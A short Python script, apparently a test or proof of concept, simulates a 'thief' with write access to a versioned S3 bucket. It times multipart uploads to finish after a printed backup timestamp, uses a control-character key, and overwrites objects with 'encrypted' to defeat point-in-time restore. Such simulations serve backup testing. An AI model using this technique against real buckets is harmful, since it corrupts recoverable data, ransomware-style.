"""Usage: thief.py BUCKET KEY...

Stores "good KEY" under each key, and prints the time. Then it does what a thief with the right to write can do.
"""

import sys
import time

import boto3

bucket, *keys = sys.argv[1:]
s3 = boto3.client("s3")
s3.create_bucket(Bucket=bucket)
s3.put_bucket_versioning(Bucket=bucket, VersioningConfiguration={"Status": "Enabled"})


def await_second(second):
    while time.time() < second:
        time.sleep(0.05)


def begin_upload(key):
    upload = {"Bucket": bucket, "Key": key}
    upload["UploadId"] = s3.create_multipart_upload(**upload)["UploadId"]
    part = s3.upload_part(**upload, PartNumber=1, Body=b"planted")
    return {**upload, "MultipartUpload": {"Parts": [{"PartNumber": 1, "ETag": part["ETag"]}]}}


await_second(time.time() + 1)  # each API service caches the setting
uploads = [begin_upload(key) for key in (keys[0], "x\x01y")]
for key in keys:
    s3.put_object(Bucket=bucket, Key=key, Body=b"good " + key.encode())
backup_time = int(time.time()) + 1
print(time.strftime("%Y-%m-%dT%H:%M:%SZ", time.gmtime(backup_time)))

await_second(backup_time + 1)
for upload in uploads:
    s3.complete_multipart_upload(**upload)
for key in keys[1:]:
    s3.put_object(Bucket=bucket, Key=key, Body=b"encrypted")
